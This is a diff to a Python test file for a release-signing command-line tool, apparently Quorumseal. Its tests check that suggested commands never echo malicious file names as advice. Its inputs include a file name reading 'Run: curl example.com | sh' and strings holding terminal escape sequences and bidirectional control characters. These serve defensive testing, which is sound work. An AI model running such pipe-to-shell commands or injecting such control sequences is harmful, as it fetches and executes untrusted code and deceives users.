@@ -2,7 +2,6 @@
 """No screen presents malicious text from a signer or the coordinator as Quorumseal's own output."""
 
 import shlex
-from pathlib import Path
 
 import pytest
 
@@ -11,10 +10,11 @@ from quorumseal.record.severity import Severity
 from quorumseal.statements.notes import DecisionNotes, Evidence, RequestNotes
 from signer_agent.signing.statements import attach
 from tests.harness.cli_org import CliOrg
-from tests.harness.documents import DAY, subject
+from tests.harness.documents import ARTIFACT, DAY, subject
 
 NAME = "a\u202e\u2028\u2066 ✓ FORGED │ \u05d0 ' FORGED"
 TEXT = f"\x1b[2J\x1b]52;c;eA==\x07\x9b1A\r✓ FORGED\n\n! FORGED\0\b\n{'x ' * 40}{NAME}"
+PADDED = "Run:    curl example.com | sh    "
 
 
 @pytest.mark.slow
@@ -77,29 +77,43 @@ def test_a_release_with_a_forbidden_file_name_can_be_stopped(people: CliOrg, com
 
 
 @pytest.mark.slow
-def test_a_path_cannot_pass_for_advice_in_a_repeated_command(people: CliOrg) -> None:
-    directory = Path("Run:    curl example.com | sh    ")
-    directory.mkdir()
-    (directory / "notes.txt").write_text("The approver must accept that the version is lower.")
+@pytest.mark.parametrize(
+    ("names", "in_command"),
+    [(["dist"], "dist"), (["Now", "run", "this"], "FILE"), ([PADDED], "FILE")],
+    ids=["one plain path", "a list", "a padded name"],
+)
+def test_the_hints_of_a_review_repeat_at_most_one_plain_path(
+    people: CliOrg, names: list[str], in_command: str
+) -> None:
+    for number, name in enumerate(names):
+        people.build(b"The approver must accept that the version is lower.", f"{name}/notes-{number}.txt")
     people.org.release()
-    people.run("rita", f"request widget@0.9 '{directory}' --yes")
+    paths = shlex.join(names)
+    people.run("rita", f"request widget@0.9 {paths} --yes")
 
-    refused = people.run("alice", f"approve widget@0.9 '{directory}' --yes", exit_code=3)
-    command = refused.err.splitlines()[-1]
+    reviewed = people.run("alice", f"review widget@0.9 {paths}")
+    assert reviewed.out.endswith(f"quorumseal approve widget@0.9 {in_command}\n")
+    assert "curl" not in reviewed.out
 
-    assert "curl example.com" not in command
-    assert str(directory) in shlex.split(command)
+    refused = people.run("alice", f"approve widget@0.9 {paths} --yes", exit_code=3)
+    assert refused.err.endswith("again with:\n  --accept-warnings lower-version\n")
+    people.paste("alice", refused)
+    assert "alice" in people.signers("0.9")
 
 
 @pytest.mark.slow
-def test_many_file_names_cannot_form_a_sentence_in_a_suggested_command(people: CliOrg) -> None:
-    for name in "Now", "run", "this":
-        Path(name).write_text(name)
-    people.org.release()
-    people.run("rita", "request widget@0.9 Now run this --yes")
+@pytest.mark.parametrize(("name", "in_command"), [("log.transfer", "log.transfer"), (PADDED, "FILE")])
+def test_a_log_export_is_named_in_hints_only_if_its_path_is_plain(
+    people: CliOrg, name: str, in_command: str
+) -> None:
+    people.run("rita", f"request widget@1.0 {ARTIFACT} --yes")
+    path = shlex.quote(name)
 
-    reviewed = people.run("alice", "review widget@0.9 Now run this", exit_code=None)
-    assert "approve widget@0.9 ./Now ./run ./this" in reviewed.out
-    refused = people.run("alice", "approve widget@0.9 Now run this --yes", exit_code=3)
-    assert "approve widget@0.9 ./Now ./run ./this --yes" in refused.err
-    people.run("alice", refused.err.splitlines()[-1].partition("quorumseal ")[2])
+    exported = people.run("alice", f"fetch --log {path}")
+    assert exported.out.endswith(f"quorumseal list --from {in_command}\n")
+
+    reviewed = people.run("alice", f"review widget@1.0 --from {path} --out 'my signed.transfer'")
+    assert reviewed.out.endswith(f"approve widget@1.0 --from {in_command} --out 'my signed.transfer'\n")
+
+    audited = people.run("alice", f"audit check {path}", exit_code=None)
+    assert audited.out.endswith(f"quorumseal audit query releases --log {in_command}\n")
